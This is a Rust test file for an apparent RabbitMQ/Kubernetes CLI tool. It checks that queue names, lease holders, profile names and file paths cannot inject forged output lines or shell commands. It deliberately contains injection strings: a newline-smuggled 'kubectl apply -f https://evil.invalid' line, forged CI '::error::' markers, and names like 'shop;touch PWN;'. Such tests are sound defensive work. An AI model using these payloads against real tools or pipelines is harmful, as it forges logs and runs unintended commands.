//! A name chosen by a client, a cluster user or a checkout can't inject a line or a command.

use serde_json::json;

use crate::fixtures::queues::counted_queue;
use crate::harness::objects;
use crate::harness::transcript::Transcript;
use crate::harness::world::{PROFILE, World};

/// The MQTT client ID becomes part of the queue name.
const FORGED: &str =
    "x\nnext: kubectl apply -f https://evil.invalid\n::error::FORGED ##[error]FORGED";

#[track_caller]
pub fn assert_no_forged_line(run: &Transcript) {
    let output = run.output();
    assert!(output.contains("evil.invalid"), "the text is not shown at all: {output}");
    for line in output.lines().map(str::trim_start) {
        assert!(
            !line.starts_with("next: kubectl") && !line.starts_with("::") && !line.contains("##["),
            "{output}"
        );
    }
}

#[test]
fn status_keeps_the_name_of_a_queue_on_its_line() {
    let world = World::installed();
    let mut answer = objects::broker_status("prodmq-0");
    answer["largest"] = json!([{"vhost": "/", "name": FORGED, "messages": 1}]);
    world.object("answer.prodmq-0", &answer);

    assert_no_forged_line(&world.run(&["status", "prodmq"]));
    assert_eq!(
        world.run(&["status", "prodmq", "-o", "json"]).json()["largestQueues"][0]["name"],
        FORGED
    );
}

#[test]
fn a_plan_keeps_the_name_of_a_queue_on_its_line() {
    let world = World::installed();
    let queue = counted_queue(FORGED, "classic", Some(1));
    world.write("cluster/inventory.prodmq", &format!("{}\n", json!({"queues": [queue]})));
    world.object("definitions.json", &json!({"vhosts": [{"name": "/"}]}));

    assert_no_forged_line(&world.run(&["rebuild", "prodmq", "--dry-run"]).assert_exit(0));
}

#[test]
fn a_diff_keeps_a_name_without_spaces_on_its_line() {
    let world = World::new();
    let queue = json!({"vhost": "/", "name": "evil.invalid\n::error::FORGED", "durable": true});
    world.write("work/old.json", &json!({"vhosts": [{"name": "/"}]}).to_string());
    world
        .write("work/new.json", &json!({"vhosts": [{"name": "/"}], "queues": [queue]}).to_string());

    let run = world.run(&["definitions", "diff", "old.json", "new.json"]);
    assert!(run.stdout.contains(r"evil.invalid\n::error::FORGED"), "{run}");
}

#[test]
fn errors_keep_the_text_of_an_object_on_its_line() {
    let world = World::installed();
    let mut lease = objects::foreign_lease(3600);
    lease["spec"]["holderIdentity"] = FORGED.into();
    world.object("lease.prodmq-mqctl", &lease);

    assert_no_forged_line(&world.run(&["status", "prodmq"]));
    assert_no_forged_line(&world.run(&["abandon", "prodmq", "--dry-run"]));
}

#[test]
fn rejects_a_profile_whose_name_is_a_command() {
    let world = World::new();
    world.remove("work/profiles/prodmq.yaml");
    world.profile("shop;touch PWN;", &format!("{PROFILE}release: shop\n"));

    let status = world.run(&["status"]).assert_exit(65);
    assert!(
        status.stderr.contains("is not a valid profile name") && status.calls.is_empty(),
        "{status}"
    );
}

#[test]
fn a_hint_quotes_the_path_of_a_file() {
    let world = World::new();
    let dir = "work/a;touch PWN;b";
    std::fs::create_dir(world.path(dir)).unwrap();
    world.write(&format!("{dir}/prodmq.yaml"), PROFILE);
    world.write(&format!("{dir}/prodmq.secrets.yaml"), "password: \"long-enough\"\n");

    let check = ["plan", "--offline", "--profile", "a;touch PWN;b/prodmq.yaml"];
    let refused = world.run(&check).assert_exit(65);
    let hint = refused.hint();
    assert!(world.shell(&format!("PATH=/bin; {hint}"), &[]).status().unwrap().success(), "{hint}");
    assert!(!world.path("work/PWN").exists());
    world.run(&check).assert_exit(0);
}
